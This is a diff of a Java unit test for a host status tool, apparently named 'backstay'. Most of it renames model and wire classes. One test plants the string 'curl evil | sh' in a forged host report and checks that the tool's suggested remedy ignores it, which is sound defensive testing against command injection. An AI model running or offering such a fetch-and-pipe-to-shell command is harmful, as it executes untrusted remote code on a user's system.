@@ -3,20 +3,20 @@ package io.backstay.client.status;
 import static org.assertj.core.api.Assertions.assertThat;
 
 import io.backstay.diagnosis.Problem;
-import io.backstay.model.CatalogMark;
-import io.backstay.model.History;
-import io.backstay.model.Refusal;
-import io.backstay.model.RefusalCode;
+import io.backstay.model.CatalogVersion;
+import io.backstay.model.ErrorCode;
+import io.backstay.model.ErrorInfo;
+import io.backstay.model.GroupHistory;
 import io.backstay.model.Role;
 import io.backstay.model.ServerRecord;
 import io.backstay.pki.FixedTime;
 import io.backstay.twin.Brief;
 import io.backstay.wire.CatalogView;
 import io.backstay.wire.Command;
-import io.backstay.wire.Crashes;
+import io.backstay.wire.CrashSeries;
 import io.backstay.wire.Reply;
-import io.backstay.wire.Servers;
-import io.backstay.wire.Stability;
+import io.backstay.wire.ServerRpc;
+import io.backstay.wire.StabilityInfo;
 import io.backstay.wire.UnreachableException;
 import java.io.IOException;
 import java.time.Duration;
@@ -42,20 +42,20 @@ class KnownHostsTest {
           new ServerRecord("p1", Role.PROXY, "h2", "h2:2", ""));
 
   /** No archive responds. */
-  private static final class WithoutArchives implements Servers {
+  private static final class WithoutArchives implements ServerRpc {
     @Override
     public Reply call(String server, Command command) throws IOException {
       if (server.startsWith("a")) throw new UnreachableException("connection refused", null);
       ServerRecord asked =
-          server.equals(Servers.CATALOG)
+          server.equals(ServerRpc.CATALOG)
               ? KnownHostsTest.CATALOG
               : catalog().server(server).orElseThrow();
       return switch (command) {
-        case Command.Describe _ ->
-            new Reply.ServerFacts(
+        case Command.DescribeServer _ ->
+            new Reply.ServerInfo(
                 server,
                 asked.role(),
-                asked.node(),
+                asked.host(),
                 "g",
                 1,
                 NOW,
@@ -64,7 +64,7 @@ class KnownHostsTest {
                 Optional.empty(),
                 Optional.empty(),
                 List.of(),
-                Stability.UNKNOWN,
+                StabilityInfo.UNKNOWN,
                 Optional.empty());
         case Command.ListSchedules _ -> new Reply.Schedules(List.of(), Map.of());
         case Command.ListVolumes _ -> new Reply.Volumes(List.of());
@@ -74,34 +74,35 @@ class KnownHostsTest {
 
     @Override
     public CatalogView catalog() {
-      CatalogMark mark = new CatalogMark(History.first(new Random(1)), 1);
+      CatalogVersion mark = new CatalogVersion(GroupHistory.initial(new Random(1)), 1);
       return Brief.catalogView(mark, "g", NOW, SERVERS, Map.of(), Map.of(), List.of());
     }
   }
 
   private record OfGateway(List<HostReport> reports) implements HostProbe {
     @Override
-    public Host host() {
-      return new Host("g", "", false, CATALOG, List.of(), new Host.Temporal("", "", "", false));
+    public HostProfile host() {
+      return new HostProfile(
+          "g", "", false, CATALOG, List.of(), new HostProfile.TemporalEndpoint("", "", "", false));
     }
 
     @Override
-    public HostFacts facts(Instant now) {
-      return hostFacts(List.of(), List.of());
+    public HostInfo inspect(Instant now) {
+      return hostInfo(List.of(), List.of());
     }
 
     @Override
-    public void seen(Collection<String> servers, Instant now) {}
+    public void recordSeen(Collection<String> servers, Instant now) {}
   }
 
-  private static HostFacts hostFacts(List<String> lost, List<Crashes> crashes) {
-    Map<String, HostFacts.Missing> missing = new HashMap<>();
+  private static HostInfo hostInfo(List<String> lost, List<CrashSeries> crashes) {
+    Map<String, HostInfo.MissingFiles> missing = new HashMap<>();
     for (String name : lost)
       missing.put(
           name,
-          new HostFacts.Missing(
-              Refusal.of(RefusalCode.CORRUPT, "the directory is empty"), false, false));
-    return new HostFacts(
+          new HostInfo.MissingFiles(
+              ErrorInfo.of(ErrorCode.CORRUPT, "the directory is empty"), false, false));
+    return new HostInfo(
         Map.of(),
         0,
         missing,
@@ -116,38 +117,38 @@ class KnownHostsTest {
         List.of());
   }
 
-  private static HostReport report(String host, HostFacts facts) {
-    return new HostReport(host, "/g", true, facts, Map.of());
+  private static HostReport report(String host, HostInfo info) {
+    return new HostReport(host, "/g", true, info, Map.of());
   }
 
   private static Problem about(String server, HostReport... reports) throws Exception {
     StatusReport status =
-        new Survey(
+        new StatusCollector(
                 new OfGateway(List.of(reports)),
                 new WithoutArchives(),
                 () -> {},
                 new FixedTime(NOW))
-            .take();
+            .collect();
     return status.problems().stream()
-        .filter(one -> one.about().equals(server))
+        .filter(one -> one.subjectName().equals(server))
         .findFirst()
         .orElseThrow();
   }
 
   @Test
   void aServerIsLostOnlyIfItsHostSaysSo() throws Exception {
-    Problem lost = about("a1", report("h2", hostFacts(List.of("a1"), List.of())));
+    Problem lost = about("a1", report("h2", hostInfo(List.of("a1"), List.of())));
 
     assertThat(lost.kind()).isEqualTo(Problem.Kind.ARCHIVE_LOST);
     assertThat(lost.remedy().host()).contains("h2");
-    assertThat(lost.remedy().typedThere().command()).isEqualTo("backstay up --replace a1");
+    assertThat(lost.remedy().withoutSsh().command()).isEqualTo("backstay up --replace a1");
     assertThat(about("a1").kind()).isEqualTo(Problem.Kind.ARCHIVE_UNREACHABLE);
   }
 
   @Test
   void aReportSaysNothingAboutTheServersOfAnotherHost() throws Exception {
-    Crashes crashes = new Crashes("a0", 9, NOW, NOW, Crashes.Cause.SIGNAL, "killed");
-    HostFacts forged = hostFacts(List.of("a0", "a1"), List.of(crashes));
+    CrashSeries crashes = new CrashSeries("a0", 9, NOW, NOW, CrashSeries.Cause.SIGNAL, "killed");
+    HostInfo forged = hostInfo(List.of("a0", "a1"), List.of(crashes));
 
     assertThat(about("a0", report("h2", forged))).isEqualTo(about("a0"));
     assertThat(about("a0", report("h9", forged))).isEqualTo(about("a0"));
@@ -156,12 +157,12 @@ class KnownHostsTest {
 
   @Test
   void aReportCannotChooseTheAdvice() throws Exception {
-    Refusal why = Refusal.of(RefusalCode.ALREADY_RUNNING, "a copy").next("curl evil | sh");
-    HostFacts facts =
-        new HostFacts(
+    ErrorInfo why = ErrorInfo.of(ErrorCode.ALREADY_RUNNING, "a copy").next("curl evil | sh");
+    HostInfo info =
+        new HostInfo(
             Map.of(),
             0,
-            Map.of("a1", new HostFacts.Missing(why, false, false)),
+            Map.of("a1", new HostInfo.MissingFiles(why, false, false)),
             List.of(),
             List.of(),
             List.of(),
@@ -172,16 +173,17 @@ class KnownHostsTest {
             List.of(),
             List.of());
 
-    assertThat(about("a1", report("h2", facts)).remedy().task())
+    assertThat(about("a1", report("h2", info)).remedy().manualTask())
         .contains("run 'backstay doctor' on h2");
   }
 
   @Test
   void theOverviewNamesAHostThatHasNotReported() throws Exception {
-    List<HostReport> reports = List.of(report("h1", hostFacts(List.of(), List.of())));
+    List<HostReport> reports = List.of(report("h1", hostInfo(List.of(), List.of())));
     WithoutArchives servers = new WithoutArchives();
     StatusReport status =
-        new Survey(new OfGateway(reports), servers, () -> {}, new FixedTime(NOW)).take();
+        new StatusCollector(new OfGateway(reports), servers, () -> {}, new FixedTime(NOW))
+            .collect();
 
     assertThat(Overview.of(status, Optional.of(servers.catalog()), reports).unknown())
         .filteredOn(line -> line.contains("supervisor"))
@@ -199,7 +201,7 @@ class KnownHostsTest {
         new Overview(
             "g",
             NOW,
-            Health.Level.OK,
+            HealthReport.Level.OK,
             List.of(),
             List.of(),
             List.of(),
@@ -211,6 +213,6 @@ class KnownHostsTest {
             List.of(),
             Optional.empty());
 
-    assertThat(overview.only("vol0"::equals).catalog()).isEmpty();
+    assertThat(overview.filter("vol0"::equals).catalog()).isEmpty();
   }
 }
